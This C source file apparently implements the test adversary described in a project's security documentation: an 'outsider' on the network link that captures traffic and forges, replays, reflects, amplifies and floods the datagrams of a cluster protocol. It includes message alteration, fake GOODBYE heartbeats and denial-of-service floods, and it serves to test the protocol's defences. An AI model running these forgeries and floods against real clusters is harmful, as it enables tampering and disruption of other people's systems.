// SPDX-License-Identifier: GPL-2.0
/*
 * The attacker of kmod/docs/security.rst, who controls the link but lacks the key:
 *
 *	outsider [-6] [-c CLUSTER_KEY -k OWN_KEY] ATTACK [ARGUMENT...]
 *
 * Each attack is a function below. The program prints "ready", then a line for each
 * step of the attack, and runs until it is killed. For the attacks that intercept a
 * node, the script has the bridge drop that node's datagrams, and the outsider forwards
 * them.
 *
 * The cluster's key serves only to read. It stands for an attacker who guesses all
 * plaintext, so that a forgery is perfect except for its authentication tag. Each
 * forgery is sent in all disguises, ahead of the genuine datagram with the same packet
 * number.
 */
#define _GNU_SOURCE
#include <signal.h>
#include <time.h>
#include "outsider_forge.h"

/* Most attacks forge datagrams from SOURCE to VICTIM. */
#define SOURCE 2
#define VICTIM 3
/* The outsider's own node, and the first of the addresses that no node has. */
#define INTRUDER 4
#define NOBODY 100

/* Item types, and the offset of the stamp in a chunk. */
enum { CHUNK = 3, CHAN = 10 };
#define ITEM_STAMP 16

static char **args;
static volatile sig_atomic_t signalled;

static void send_as(int from, int to, const struct bytes *b)
{
	wire_send(from, to, b->at, b->len, b->len);
}

static void forward(const struct datagram *d)
{
	send_as(d->from, d->to, &d->sent);
}

/* Send @text in place of @d, in each disguise. */
static void forge(const struct datagram *d, const struct bytes *text)
{
	for (int how = 0; how < disguises(d); how++) {
		struct bytes b = disguised(d, text, how);

		send_as(d->from, d->to, &b);
	}
	printf("forged to %d\n", d->to);
}

/* Wait for a datagram of @type from SOURCE to @to. */
static void await(struct datagram *d, int to, int type)
{
	while (!next_datagram(d) || d->from != SOURCE || d->to != to ||
	       type_of(d) != type)
		;
}

/* Return the length of the payload if @d is DATA from SOURCE to VICTIM, else 0. */
static size_t payload_len(const struct datagram *d)
{
	if (d->from != SOURCE || d->to != VICTIM || type_of(d) != DATA)
		return 0;
	return d->plain.len - header_len(&d->plain);
}

/* ---- reading ---- */

/* Write all packets to the file args[0], in the pcap format. */
static void capture(void)
{
	const uint32_t header[] = { 0xa1b2c3d4, 4 << 16 | 2, 0, 0, 1 << 18, 1 };
	FILE *file = fopen(args[0], "w");
	static struct packet p;

	if (!file)
		err(1, "%s", args[0]);
	fwrite(header, sizeof(header), 1, file);
	while (!fflush(file) && wire_receive(&p)) {
		uint32_t record[] = { 0, 0, p.frame_len, p.frame_len };
		struct timespec now;

		clock_gettime(CLOCK_REALTIME, &now);
		record[0] = now.tv_sec;
		record[1] = now.tv_nsec / 1000;
		fwrite(record, sizeof(record), 1, file);
		fwrite(p.frame, p.frame_len, 1, file);
	}
}

/* Print the size of a payload, and how many of its bytes the outsider can see. */
static void eavesdrop(const struct datagram *d)
{
	size_t len = payload_len(d), visible = 0;
	const uint8_t *payload = d->plain.at + d->plain.len - len;
	struct bytes seen = d->sent;

	if (!len)
		return;
	unseal(&seen, &own_key);
	for (size_t i = 0; i + 8 <= len; i += 8)
		if (memmem(seen.at, seen.len, payload + i, 8))
			visible += 8;
	printf("payload %zu visible %zu\n", len, visible);
}

/* ---- forging ---- */

/* Forge all datagrams of INTRUDER, which has the cluster's key so that it can receive. */
static void join(const struct datagram *d)
{
	struct bytes text = d->plain;

	if (d->from != INTRUDER)
		return;
	/* Without a change, the disguise FLIPPED would be the genuine datagram. */
	if (is_sealed(&d->sent))
		text.at[AT_SALT] ^= 1;
	forge(d, &text);
}

/* Turn a heartbeat to each node into GOODBYE. */
static void goodbye(const struct datagram *d)
{
	static bool done[256];
	struct bytes text = d->plain;

	if (d->from != SOURCE)
		return;
	if (type_of(d) == HB && !done[d->to]) {
		done[d->to] = true;
		text.at[AT_TYPE] = GOODBYE;
		cut_to(&text, AT_BODY);
		forge(d, &text);
	}
	forward(d);
}

/* Replace args[0] in @text with args[1], which is as long. Return true if found. */
static bool replace(struct bytes *text)
{
	void *at = memmem(text->at, text->len, args[0], strlen(args[0]));

	return at && memcpy(at, args[1], strlen(args[0]));
}

/* Alter a message. */
static void message(const struct datagram *d)
{
	struct bytes text = d->plain;

	if (payload_len(d) && replace(&text))
		forge(d, &text);
	if (d->from == SOURCE)
		forward(d);
}

static size_t append(uint8_t *packet, size_t len, const struct bytes *b)
{
	memcpy(packet + len, b->at, b->len);
	return len + b->len;
}

/*
 * Alter the second of three fragments, and send the forgeries in one GSO packet with the
 * other two. Drop all retransmissions, so that the message arrives only if VICTIM accepts
 * the genuine datagrams of that packet.
 */
static void gso(const struct datagram *d)
{
	static uint8_t packet[(2 + DISGUISES) * DATAGRAM_MAX];
	static struct datagram held[3];
	struct bytes text, stripped;
	static int n;
	size_t len;

	if (payload_len(d) < 1000) {
		if (d->from == SOURCE)
			forward(d);
		return;
	}
	if (n == 3)
		return;
	held[n++] = *d;
	if (n < 3)
		return;
	text = held[1].plain;
	if (!replace(&text))
		errx(1, "the text is not in the second fragment");
	len = append(packet, 0, &held[0].sent);
	for (int how = STRIPPED + 1; how < disguises(d); how++) {
		struct bytes b = disguised(&held[1], &text, how);

		len = append(packet, len, &b);
	}
	len = append(packet, len, &held[2].sent);
	/* Only the last datagram may be shorter than the others. */
	stripped = disguised(&held[1], &text, STRIPPED);
	len = append(packet, len, &stripped);
	wire_send(SOURCE, VICTIM, packet, len, held[0].sent.len);
	printf("forged to %d\n", VICTIM);
	forward(&held[1]);
}

/* Return true once, for a datagram that begins a chunk in the middle of a transfer. */
static bool begins_chunk(const struct datagram *d)
{
	static size_t passed;
	static bool done;

	if (done || !payload_len(d))
		return false;
	passed += payload_len(d);
	done = passed > 8192 && d->plain.at[AT_ITEM] == CHUNK;
	return done;
}

/* Flip one bit of a state. */
static void alter_state(const struct datagram *d)
{
	struct bytes text = d->plain;

	if (begins_chunk(d)) {
		text.at[header_len(&text)] ^= 1;
		forge(d, &text);
	}
	if (d->from == SOURCE)
		forward(d);
}

/* Drop a datagram with part of a state, and send the item END in its place. */
static void cut_state(const struct datagram *d)
{
	static const uint8_t end[] = { CHAN, 0, 27, 0, 3, 0, 0 };
	struct bytes text = d->plain;

	if (!begins_chunk(d)) {
		if (d->from == SOURCE)
			forward(d);
		return;
	}
	text.at[AT_ITEM_COUNT] = 1;
	memcpy(text.at + AT_ITEM, end, sizeof(end));
	/* The view of the transfer, and the two ports. */
	memcpy(text.at + AT_ITEM + sizeof(end),
	       d->plain.at + AT_ITEM + ITEM_STAMP, 24);
	cut_to(&text, AT_ITEM + sizeof(end) + 24);
	forge(d, &text);
}

/* Drop the multicasts of SOURCE. With each heartbeat, forge its first HELLO, and repeat it. */
static void hide_multicast(const struct datagram *d)
{
	static struct datagram first;
	struct bytes text = first.plain;

	if (d->from != SOURCE)
		return;
	if (d->to != EVERYONE)
		forward(d);
	else if (!first.from)
		first = *d;
	if (!text.len || d->to != VICTIM || type_of(d) != HB)
		return;
	memcpy(text.at + AT_NUMBER, d->plain.at + AT_NUMBER, 8);
	forge(&first, &text);
	forward(&first);
}

/* ---- copying: these attacks send only genuine datagrams ---- */

/* Record what SOURCE sends until SIGUSR1 arrives. Then send it again and again. */
static void replay(void)
{
	static struct datagram tape[512];
	int n = 0;

	while (!signalled)
		if (next_datagram(&tape[n]) && tape[n].from == SOURCE &&
		    tape[n].to != EVERYONE && n < 511 && ++n == 30)
			puts("recorded");
	for (int i = 0; n; i = (i + 1) % n) {
		forward(&tape[i]);
		usleep(10000);
	}
}

/* Return each datagram of node 1, from the address to which it was sent. */
static void reflect(const struct datagram *d)
{
	if (d->from != 1 || d->to == EVERYONE)
		return;
	send_as(d->to, 1, &d->sent);
	puts("copied");
}

/* Make node 2 reply to node 1 at the address of node 3 too. */
static void relay(const struct datagram *d)
{
	if (d->from == 1 && d->to != EVERYONE) {
		send_as(1, 2, &d->sent);
	} else if (d->from == 2 && d->to == 1) {
		send_as(3, 1, &d->sent);
		puts("copied");
	}
}

/* Repeat each HELLO of SOURCE from ten unused addresses. */
static void hello(const struct datagram *d)
{
	if (d->from != SOURCE || type_of(d) != HELLO)
		return;
	for (int i = 0; i < 10; i++)
		send_as(NOBODY + i, EVERYONE, &d->sent);
	puts("copied");
}

/* ---- large clusters: the tree, IP multicast and relays ---- */

/* The nodes are 1 to LAST, but for HOME. */
#define LAST 18
#define for_each_node(i) for (int i = 1; i <= LAST; i += 1 + (i + 1 == HOME))

static double seconds(void)
{
	struct timespec now;

	clock_gettime(CLOCK_MONOTONIC, &now);
	return now.tv_sec + now.tv_nsec / 1e9;
}

/* Name the way by which @d travels. */
static const char *way_of(const struct datagram *d)
{
	static const char *const hops[] = { "direct", "to-relay",
					    "from-relay" };

	return d->to == EVERYONE ? "multicast" : hops[d->plain.at[AT_HOP]];
}

/* Return true for the first @n datagrams of each source, type and way. */
static bool sampled(const struct datagram *d, int n)
{
	static uint8_t seen[LAST + 1][32][4];
	uint8_t *count = &seen[d->from][type_of(d)]
			      [d->to == EVERYONE ? 3 : d->plain.at[AT_HOP]];

	return *count < n && ++*count;
}

/* Copy datagrams to all other destinations, and from all other sources. */
static void scatter(const struct datagram *d)
{
	if (!sampled(d, type_of(d) == DATA || type_of(d) == LOSSY ? 12 : 2))
		return;
	send_as(d->from, EVERYONE, &d->sent);
	for_each_node(i)
	{
		send_as(d->from, i, &d->sent);
		send_as(i, d->to, &d->sent);
	}
	printf("copied %s %d\n", way_of(d), type_of(d));
}

/* Forge the hop, and the flag of a multicast, and send the result to VICTIM. */
static void forge_way(const struct datagram *d)
{
	static struct datagram to_victim;

	if (d->from != SOURCE || !sampled(d, 2))
		return;
	to_victim = *d;
	to_victim.to = VICTIM;
	for (int i = 1; i <= 3; i++) {
		struct bytes text = d->plain;

		if (i == 3)
			text.at[AT_FLAGS] ^= 1;
		else
			text.at[AT_HOP] = (text.at[AT_HOP] + i) % 3;
		forge(&to_victim, &text);
	}
	printf("altered %s\n", way_of(d));
}

/*
 * amplify WAY TYPE: repeat such a datagram of SOURCE to the multicast address, 100 times in
 * a second. Print the number of challenges and responses meanwhile, and exit.
 */
static void amplify(void)
{
	static struct datagram copy, d;
	double start, next;
	int n = 0;

	while (!next_datagram(&copy) || copy.from != SOURCE ||
	       strcmp(way_of(&copy), args[0]) ||
	       type_of(&copy) != atoi(args[1]))
		;
	start = next = seconds();
	while (next_datagram(&d) && seconds() < start + 1) {
		n += type_of(&d) == CHALLENGE || type_of(&d) == RESPONSE;
		for (; next < seconds(); next += 0.01)
			send_as(SOURCE, EVERYONE, &copy.sent);
	}
	printf("%d validations\n", n);
}

/* Send one datagram for a relay to each node, 20 times, and exit. */
static void all_relays(void)
{
	struct datagram d;

	while (!next_datagram(&d) || d.plain.at[AT_HOP] != 1)
		;
	for (int n = 0; n < 20; n++)
		for_each_node(i) send_as(d.from, i, &d.sent);
	puts("copied");
}

/* drip NODE: from SIGUSR1 on, record its heartbeats, and give one to all nodes every 200 ms. */
static void drip(void)
{
	static struct datagram tape[300];
	int n = 0, used = 0, from = atoi(args[0]);
	struct datagram d;
	double next = 0;

	while (!signalled)
		next_datagram(&d);
	for (;;) {
		/* Only a new highest number is a sign of life. */
		if (next_datagram(&d) && d.from == from && type_of(&d) == HB &&
		    n < 300 && sodium_is_zero(d.plain.at + AT_DESTINATION, 8) &&
		    (!n || memcmp(d.sent.at + AT_NUMBER,
				  tape[n - 1].sent.at + AT_NUMBER, 8) > 0))
			tape[n++] = d;
		if (used == n || seconds() < next)
			continue;
		for_each_node(i) send_as(from, i, &tape[used].sent);
		used++;
		next = seconds() + 0.2;
	}
}

/* ---- flooding ---- */

#define BURST 64
/* A mixed flood has datagrams of at least this size, of which one in so many is forged. */
#define MIXED_LEN_MIN 900
#define MIXED_PERIOD 12

static bool flooding(const char *kind)
{
	return !strcmp(args[0], kind);
}

/* Get the genuine datagram from which the flood args[0] is made, and alter it. */
static void flood_template(struct datagram *d)
{
	if (strstr(args[0], "hello")) {
		await(d, EVERYONE, HELLO);
	} else if (flooding("multicast")) {
		await(d, EVERYONE, DATA);
	} else if (flooding("mixed")) {
		do
			await(d, VICTIM, DATA);
		while (d->sent.len < MIXED_LEN_MIN);
	} else if (flooding("challenge")) {
		/* A replayed datagram makes its receiver send a CHALLENGE. */
		while (!next_datagram(d) || d->from != SOURCE ||
		       d->to != VICTIM || type_of(d) != CHALLENGE)
			if (d->from == VICTIM && d->to == SOURCE)
				forward(d);
	} else {
		await(d, VICTIM, HB);
	}
	if (flooding("small"))
		d->sent.len = AT_BODY + TAG_LEN;
	else if (flooding("large"))
		d->sent.len = 1400;
	else if (flooding("plain"))
		d->sent = disguised(d, &d->plain, STRIPPED);
}

/*
 * flood KIND MS DATAGRAMS: send to VICTIM from the address of SOURCE as fast as possible,
 * with that many datagrams in each packet. Then print the rate and exit. The kinds are:
 *
 *	small, large	the right key id, a new packet number, and a wrong tag
 *	key		ever new key ids
 *	plain		a plain heartbeat
 *	replay		a genuine heartbeat
 *	mixed		a large genuine DATA, with a wrong tag now and then
 *	challenge	a genuine CHALLENGE
 *	multicast	a genuine multicast of a stream, to all nodes
 *	hello		a genuine HELLO, to all nodes from ever new addresses
 *	forged-hello	the same with a wrong tag
 */
static void flood(void)
{
	static uint8_t data[BURST][65536];
	static struct envelope envelopes[BURST];
	int per_packet = atoi(args[2]), vary = 0;
	int period = flooding("mixed") ? MIXED_PERIOD : 1;
	struct mmsghdr burst[BURST];
	uint32_t packets = 0;
	struct datagram d = {};
	double start;
	size_t len;

	flood_template(&d);
	close(wire.tap);
	/*
	 * On Linux 6.1, a busy ksoftirqd lets a whole send buffer pile up in the
	 * backlog of the processor. In a guest, the heartbeats of all nodes wait there.
	 */
	set_option(wire.out, SOL_SOCKET, SO_SNDBUF, 16384);
	if (flooding("key"))
		vary = AT_KEY_ID;
	else if (flooding("small") || flooding("large") || flooding("mixed") ||
		 flooding("forged-hello"))
		vary = AT_NUMBER;
	len = per_packet * d.sent.len;
	for (int i = 0; i < BURST; i++)
		for (size_t off = 0; off < len;)
			off = append(data[i], off, &d.sent);
	for (start = seconds(); seconds() < start + atoi(args[1]) / 1e3;) {
		for (int i = 0; i < BURST; i++) {
			int from = type_of(&d) == HELLO ?
					   NOBODY + packets % 60000 :
					   SOURCE;

			packets++;
			for (size_t off = 0; vary && off < len;
			     off += period * d.sent.len)
				memcpy(data[i] + off + vary, &packets, 4);
			burst[i].msg_hdr = wire_message(&envelopes[i], from,
							d.to, data[i], len,
							d.sent.len);
		}
		if (sendmmsg(wire.out, burst, BURST, 0) != BURST)
			err(1, "sendmmsg");
	}
	printf("sent %u datagrams of %zu bytes, %.0f a second\n",
	       packets * per_packet, d.sent.len,
	       packets * per_packet / (seconds() - start));
}

/* An attack has either a function for each datagram, or its own loop. */
static const struct attack {
	const char *name;
	int n_args;
	void (*each)(const struct datagram *d);
	void (*run)(void);
} attacks[] = { { "capture", 1, .run = capture },
		{ "eavesdrop", 0, .each = eavesdrop },
		{ "join", 0, .each = join },
		{ "goodbye", 0, .each = goodbye },
		{ "message", 2, .each = message },
		{ "gso", 2, .each = gso },
		{ "alter-state", 0, .each = alter_state },
		{ "cut-state", 0, .each = cut_state },
		{ "hide-multicast", 0, .each = hide_multicast },
		{ "replay", 0, .run = replay },
		{ "reflect", 0, .each = reflect },
		{ "relay", 0, .each = relay },
		{ "hello", 0, .each = hello },
		{ "scatter", 0, .each = scatter },
		{ "forge-way", 0, .each = forge_way },
		{ "amplify", 2, .run = amplify },
		{ "all-relays", 0, .run = all_relays },
		{ "drip", 1, .run = drip },
		{ "flood", 3, .run = flood },
		{} };

static void on_signal(int sig)
{
	signalled = 1;
}

int main(int argc, char **argv)
{
	struct sigaction action = { .sa_handler = on_signal };
	const struct attack *a = attacks;
	struct datagram d;
	int c;

	while ((c = getopt(argc, argv, "6c:k:")) != -1) {
		if (c == '6')
			wire.ipv6 = true;
		else if (c == 'c' || c == 'k')
			key_load(c == 'c' ? &cluster_key : &own_key, optarg);
		else
			return 2;
	}
	while (a->name && (optind + 1 + a->n_args != argc ||
			   strcmp(a->name, argv[optind])))
		a++;
	if (!a->name)
		errx(2, "usage: see the source");
	args = argv + optind + 1;
	if (sodium_init() < 0)
		errx(1, "cannot initialize libsodium");
	sigaction(SIGUSR1, &action, NULL);
	setlinebuf(stdout);
	wire_open();
	puts("ready");
	if (a->run)
		a->run();
	else
		while (next_datagram(&d))
			a->each(&d);
	return 0;
}
